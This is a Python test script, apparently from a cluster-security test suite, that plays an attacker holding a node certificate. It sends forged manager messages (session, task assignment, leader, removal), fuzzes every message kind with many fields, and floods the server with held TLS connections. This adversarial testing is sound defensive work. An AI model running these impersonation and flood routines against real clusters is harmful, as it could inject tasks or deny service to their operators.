#!/usr/bin/env python3
"""An attacker with a node's certificate. Runs in the switch's namespaces; imports only
unauthenticated_peer.py.

    impostor.py IP NODE.PEM NODE_ID MANAGER_IP   sends all that a manager may send, as this node
    impostor.py many-fields IP BYTES [NODE.PEM]  sends messages of every kind with as many small
                                                 fields as fit
    impostor.py flood IP COUNT SECONDS           holds connections without a certificate after the
                                                 hello frame, and opens new ones
"""
import ssl
import sys
import time

from unauthenticated_peer import CONTROL, connect_tls

REPLY_TIMEOUT_S = 2
# a frame of kind 1: the hello, with default values in all fields
HELLO = b"\x00\x00\x00\x00\x01"
TERM = 900  # above any term that the cluster of a test reaches
ASSIGNED, RUNNING = 192, 512


def varint(value):
    out = b""
    while value >= 0x80:
        out += bytes([value & 0x7f | 0x80])
        value >>= 7
    return out + bytes([value])


def varint_field(field, value):
    return varint(field << 3) + varint(value)


def bytes_field(field, payload):
    return varint(field << 3 | 2) + varint(len(payload)) + payload


def frame(kind, fields):
    """A message of the core. `kind` is the index of its alternative, from 1."""
    message = bytes_field(1, bytes_field(kind, fields))
    envelope = bytes_field(1, bytes_field(1, message))
    return len(envelope).to_bytes(4, "big") + b"\x02" + envelope


def manager_messages(node, ip):
    manager = bytes_field(1, node) + varint_field(2, 3) + bytes_field(3, bytes_field(1, ip.encode()) + varint_field(2, CONTROL))
    session = TERM << 32 | 1
    container = bytes_field(1, b"busybox") + bytes_field(3, b"sleep") + bytes_field(3, b"1000")
    task = (bytes_field(1, b"\x07" * 16) + bytes_field(3, bytes_field(1, container))
            + bytes_field(9, varint_field(2, ASSIGNED)) + varint_field(10, RUNNING))
    yield "SessionInfo", frame(7, varint_field(1, session) + bytes_field(2, manager))
    yield "Assignments", frame(8, varint_field(1, session) + varint_field(2, 1) + varint_field(3, 1) + bytes_field(4, task))
    yield "NotLeader", frame(14, varint_field(1, 2 ** 62) + bytes_field(2, manager))
    yield "LeaderHello", frame(13, varint_field(1, 2 ** 62) + bytes_field(2, manager))
    yield "CertificateReply", frame(5, varint_field(1, 1) + bytes_field(2, b"no certificate"))
    yield "Removed", frame(15, b"")


def impersonate(ip, certificate, node, manager_ip):
    for name, message in manager_messages(bytes.fromhex(node), manager_ip):
        try:
            with connect_tls(ip, certificate, REPLY_TIMEOUT_S) as connection:
                connection.sendall(HELLO + message)
                connection.recv(4096)
        except OSError as refusal:
            print(name, "refused:", refusal)


def send_many_fields(ip, size, certificate=None):
    for kind in range(1, 24):
        for field in range(1, 9):
            for part in (bytes_field(field, b""), bytes_field(field, bytes_field(1, b"")), varint_field(field, 1)):
                message = frame(kind, bytes_field(1, part * (size // len(part) // 2)) + part * (size // len(part) // 2))
                try:
                    with connect_tls(ip, certificate, REPLY_TIMEOUT_S) as connection:
                        connection.sendall(HELLO + message)
                        if certificate is None or kind == 6:
                            # a response or the end of the connection: the message was read
                            connection.recv(4096)
                except OSError:
                    pass


def hold_connections(ip, count, seconds):
    """Holds as many connections as possible, and replaces those that the server closes."""
    held, deadline, opened = [], time.monotonic() + seconds, 0
    print("here", flush=True)
    while time.monotonic() < deadline:
        while len(held) < count:
            try:
                connection = connect_tls(ip)
                connection.sendall(HELLO)
                connection.setblocking(False)
                held.append(connection)
                opened += 1
            except OSError:
                break
        for connection in list(held):
            try:
                if connection.recv(4096) == b"":
                    held.remove(connection)
            except (ssl.SSLWantReadError, BlockingIOError):
                pass
            except OSError:
                held.remove(connection)
        time.sleep(0.01)
    print(opened, "opened")


if __name__ == "__main__":
    if sys.argv[1] == "flood":
        hold_connections(sys.argv[2], int(sys.argv[3]), float(sys.argv[4]))
    elif sys.argv[1] == "many-fields":
        send_many_fields(sys.argv[2], int(sys.argv[3]), *sys.argv[4:5])
    else:
        impersonate(*sys.argv[1:5])
